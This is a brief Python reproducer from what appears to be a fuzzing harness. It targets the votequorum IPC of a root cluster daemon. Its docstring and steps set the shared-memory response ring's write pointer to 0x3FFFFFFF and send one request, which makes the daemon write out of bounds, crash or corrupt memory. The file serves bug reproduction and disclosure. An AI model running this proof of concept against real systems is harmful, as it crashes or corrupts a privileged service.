"""A client moves the response ring's write pointer, and the daemon writes its response out of bounds.

Effect: the daemon, which runs as root, writes at a client-controlled offset, up to 16 GiB past the
ring. This causes SIGSEGV, or silent corruption if the address is mapped. The event ring has the same bug.
Requires: an authorized user, the shared memory transport (the default on Linux), one write to the ring's
header, and one request.
Log: nothing. strace shows "--- SIGSEGV {si_signo=SIGSEGV, si_code=SEGV_MAPERR, ...} ---".
"""

from __future__ import annotations

from fuzz.reproduce import reproduce
from votequorum_ipc.strategies.steps import Connect, Poke, Send
from votequorum_ipc.wire import votequorum

TRANSPORTS = ("shm",)
OUTCOME = "dies"
SIGNS = "write_pt|read_pt"

STEPS = (
    Connect(0, "votequorum"),
    Poke(0, "response", "write_pt", 0x3FFFFFFF),
    Send(0, votequorum.GETINFO.encode(nodeid=0)),
)

if __name__ == "__main__":
    reproduce(STEPS, __doc__)
